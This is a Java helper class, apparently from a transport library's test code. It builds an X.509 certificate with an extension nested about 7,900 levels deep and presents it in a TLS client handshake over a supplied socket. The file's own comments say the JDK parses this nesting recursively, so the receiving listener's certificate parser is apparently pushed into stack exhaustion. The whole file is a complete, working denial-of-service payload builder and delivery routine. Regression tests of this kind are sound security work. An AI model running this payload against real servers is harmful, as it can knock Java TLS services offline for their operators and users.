package kestrel.transport;

import io.netty.handler.ssl.JdkSslContext;
import io.netty.handler.ssl.SslContextBuilder;
import io.netty.handler.ssl.SslProvider;
import java.io.ByteArrayInputStream;
import java.io.ByteArrayOutputStream;
import java.net.Socket;
import java.security.KeyPair;
import java.security.KeyPairGenerator;
import java.security.PublicKey;
import java.security.cert.CertificateFactory;
import java.security.cert.X509Certificate;
import java.util.HexFormat;
import java.util.concurrent.FutureTask;
import javax.net.ssl.SSLSocket;

/** A certificate with a string nested nearly 8,000 deep, which the JDK reads by recursion. */
final class NestedCertificate {
  private static final int DEPTH = 7900;
  private static final int BITS = 0x03;
  private static final int NESTED_STRING = 0x24;
  private static final int SEQUENCE = 0x30;
  private static final int EXTENSIONS = 0xa3;
  private static final byte[] VERSION_AND_SERIAL = hex("a003020102020101");
  private static final byte[] ED25519 = hex("300506032b6570");
  private static final byte[] NAME = hex("300c310a300806035504030c0161");
  private static final byte[] TIME = hex("170d3730303130313030303030305a");
  private static final byte[] KEY_IDENTIFIER = hex("0603551d0e");

  private NestedCertificate() {}

  /** Calls with it, and returns when the caller's part of the handshake has been sent. */
  static void showOn(Socket socket) throws Exception {
    KeyPair keys = KeyPairGenerator.getInstance("Ed25519", "SunEC").generateKeyPair();
    JdkSslContext tls =
        (JdkSslContext)
            SslContextBuilder.forClient()
                .sslProvider(SslProvider.JDK)
                .keyManager(keys.getPrivate(), parse(encode(keys.getPublic())))
                .trustManager(new AnyEd25519Key())
                .build();
    SSLSocket secured =
        (SSLSocket) tls.context().getSocketFactory().createSocket(socket, null, -1, false);
    secured.startHandshake();
  }

  /** As one of a list, since a single one would be cached, and the listener would not parse it. */
  private static X509Certificate parse(byte[] encoded) throws Exception {
    FutureTask<X509Certificate> task =
        new FutureTask<>(() ->
            (X509Certificate)
                CertificateFactory.getInstance("X.509")
                    .generateCertificates(new ByteArrayInputStream(encoded))
                    .iterator()
                    .next());
    Thread.ofPlatform().stackSize(64 << 20).start(task);
    return task.get();
  }

  private static byte[] encode(PublicKey key) {
    byte[] nested = hex("040100");
    for (int level = 0; level < DEPTH; level++) {
      nested = der(NESTED_STRING, nested);
    }
    byte[] signed =
        der(
            SEQUENCE,
            VERSION_AND_SERIAL,
            ED25519,
            NAME,
            der(SEQUENCE, TIME, TIME),
            NAME,
            key.getEncoded(),
            der(EXTENSIONS, der(SEQUENCE, der(SEQUENCE, KEY_IDENTIFIER, nested))));
    return der(SEQUENCE, signed, ED25519, der(BITS, new byte[65]));
  }

  private static byte[] der(int tag, byte[]... parts) {
    ByteArrayOutputStream content = new ByteArrayOutputStream();
    for (byte[] part : parts) {
      content.writeBytes(part);
    }
    int length = content.size();
    ByteArrayOutputStream out = new ByteArrayOutputStream();
    out.write(tag);
    if (length > 0xff) {
      out.write(0x82);
      out.write(length >> 8);
    } else if (length > 0x7f) {
      out.write(0x81);
    }
    out.write(length);
    out.writeBytes(content.toByteArray());
    return out.toByteArray();
  }

  private static byte[] hex(String digits) {
    return HexFormat.of().parseHex(digits);
  }
}
